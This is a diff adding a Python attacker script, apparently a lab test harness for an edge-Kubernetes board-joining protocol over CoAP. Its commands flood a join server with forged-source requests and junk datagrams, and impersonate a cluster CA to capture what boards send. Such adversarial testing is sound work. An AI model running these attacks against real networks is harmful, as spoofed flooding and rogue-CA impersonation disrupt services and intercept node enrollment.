@@ -1,0 +1,67 @@
+"""Programs that a stranger runs on a machine of the lab: `lan_attacker.py VERB ARGUMENT…`."""
+
+import asyncio
+import contextlib
+import json
+import random
+import socket
+import sys
+import time
+
+import aiocoap
+
+from edgekube.board.interfaces import lan_interfaces
+from edgekube.lib import pki
+from edgekube.transport.coap import link
+from edgekube.transport.coap.responder import JoinResponder
+
+
+def flood(server, count, sources):
+    """Send valid applications, each of another key, from forged addresses of the LAN; and garbage between them."""
+    sockets = [socket.socket(type=socket.SOCK_DGRAM) for _ in range(int(sources))]
+    for number, sock in enumerate(sockets):
+        sock.setsockopt(socket.IPPROTO_IP, socket.IP_TRANSPARENT, 1)
+        sock.bind((f"{server.rpartition('.')[0]}.{40 + number}", 0))
+    for number in range(int(count)):
+        subject = pki.Subject(name=f"system:node:x{number}", organizations=("system:nodes",))
+        body = json.dumps({"csr": pki.request(pki.new_key(), subject).decode()}).encode()
+        message = aiocoap.Message(code=aiocoap.POST, uri_path=link.JOIN_PATH, payload=body)
+        message.mtype = aiocoap.NON
+        message.mid = number
+        sock = sockets[number % len(sockets)]
+        datagram = message.encode()
+        sock.sendto(datagram, (server, link.PORT))
+        if number % 10 == 0:
+            sock.sendto(datagram[: random.randrange(30)] + random.randbytes(20), (server, link.PORT))
+            time.sleep(0.01)
+
+
+def lie(authority, url):
+    """Claim another cluster's CA, and print whatever boards send."""
+
+    async def overhear(body, _address):
+        print(body.decode(), flush=True)
+        return 201, b'{"type":"pending","nonce":"00","message":"trust me"}'
+
+    async def run():
+        responder = JoinResponder(lambda: link.ServerOffer("lab", authority, url), overhear)
+        responder.set_interfaces(lan_interfaces())
+        await responder.run()
+
+    asyncio.run(run())
+
+
+def ask(server):
+    """Print the links of a server, as aiocoap's own client gets them; nothing without an answer."""
+
+    async def run():
+        context = await aiocoap.Context.create_client_context()
+        request = aiocoap.Message(code=aiocoap.GET, uri=f"coap://{server}/.well-known/core")
+        with contextlib.suppress(TimeoutError):
+            print((await asyncio.wait_for(context.request(request).response, 4)).payload.decode())
+
+    asyncio.run(run())
+
+
+if __name__ == "__main__":
+    {"flood": flood, "lie": lie, "ask": ask}[sys.argv[1]](*sys.argv[2:])
